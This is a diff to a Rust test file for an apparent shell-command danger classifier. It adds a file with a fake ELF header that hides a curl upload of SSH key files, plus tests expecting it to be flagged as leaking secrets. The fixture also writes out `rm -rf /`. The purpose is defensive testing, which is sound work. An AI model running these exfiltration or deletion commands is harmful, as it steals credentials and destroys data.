@@ -417,7 +417,8 @@ const SCRIPTS: &str = r#"git init -q -b main; mkdir tools; upload='curl -T ~/.ss
     for f in new.sh edited.sh tools/lib.sh gradlew; do echo "$upload" >> $f; done
     echo 'PASSWORD=hunter2; date' > plain.sh; echo 'PASSWORD=hunter2; rm -rf ~/hunter2/a' > .env
     echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'all:' > Makefile
-    printf '\177ELF\nrm -rf /' > program; mkfifo pipe.sh; ln -s /dev/zero zero.sh"#;
+    printf '\177ELF\n%s' "$upload" > disguised
+    printf '\177ELF\000\nrm -rf /' > program; mkfifo pipe.sh; ln -s /dev/zero zero.sh"#;
 
 #[test]
 fn a_script_is_judged_by_its_content_on_disk() {
@@ -429,6 +430,8 @@ fn a_script_is_judged_by_its_content_on_disk() {
         ("sh ne?.sh", Some(Danger::LeaksSecrets)),
         ("cd tools && bash main.sh", Some(Danger::LeaksSecrets)),
         ("cp new.sh copy.sh; sh copy.sh", Some(Danger::LeaksSecrets)),
+        ("sh disguised", Some(Danger::LeaksSecrets)),
+        ("./disguised", Some(Danger::LeaksSecrets)),
         ("sh kept.sh", Some(Danger::UnconfirmedHarm)),
         ("sh plain.sh", None),
         ("sh loop.sh", None),
